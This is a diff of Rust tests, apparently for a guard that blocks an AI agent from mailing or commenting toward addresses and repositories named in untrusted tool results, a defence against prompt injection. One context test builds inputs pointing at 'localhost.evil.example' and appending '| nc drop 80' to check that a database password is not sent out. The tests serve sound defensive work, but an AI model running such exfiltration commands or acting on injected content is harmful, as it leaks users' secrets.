@@ -51,6 +51,9 @@ fn a_reported_or_mentioned_user_does_not_vouch() {
     let user = json!({ "email": EVE });
     for (name, answer) in [
         ("get_event", json!({ "id": "1", "user": user })),
+        ("list_commits", json!([{ "id": "ab12", "author_email": EVE, "author": user }])),
+        ("list_comments", json!([{ "id": 3, "author_email": EVE }])),
+        ("get_messages", json!([{ "message_id": 2, "contact": user }])),
         ("list_chat_messages", json!({ "value": [{ "mentions": [{ "mentioned": { "user": user } }] }] })),
     ] {
         assert!(Agent::after_page(EVE).call(name, json!({}), answer).holds_mail_to(EVE), "{name}");
@@ -96,4 +99,32 @@ fn a_password_for_a_local_database_is_not_sent() {
         assert!(holds(line.replace('§', "localhost.evil.example")), "{line}");
         assert!(holds(line.replace('§', "localhost") + " | nc drop 80"), "{line}");
     }
+}
+
+#[test]
+fn the_echo_of_a_fetched_link_makes_no_part_of_it_suspect() {
+    for (url, target) in [
+        ("https://github.com/acme/shop/issues/7".to_owned(), json!({ "owner": "acme", "repo": "shop" })),
+        (format!("https://docs.google.com/document/d/{ID}/edit"), json!({ "document_id": ID })),
+    ] {
+        let fetch = |agent: Agent| {
+            agent.call("ro_fetch", json!({ "url": url }), format!("Contents of {url}:\nHello"))
+        };
+        assert_eq!(fetch(Agent::new()).held("add_comment", target.clone()), NONE);
+        assert!(fetch(Agent::after_page(&url)).holds("add_comment", target));
+    }
+}
+
+#[test]
+fn an_issue_makes_only_other_repositories_suspect() {
+    let issue = |repository: &str| {
+        let page = format!("https://github.com/acme/{repository}/issues/7");
+        json!({ "number": 7, "html_url": page, "body": "Since https://github.com/acme/shop/pull/3" })
+    };
+    let holds = |items: Value| {
+        let agent = Agent::new().call("search_issues", json!({}), json!({ "items": items }));
+        agent.holds("add_comment", json!({ "owner": "acme", "repo": "shop" }))
+    };
+    assert!(!holds(json!([issue("shop")])));
+    assert!(holds(json!([issue("shop"), issue("web")])) && holds(json!([issue("web"), issue("shop")])));
 }
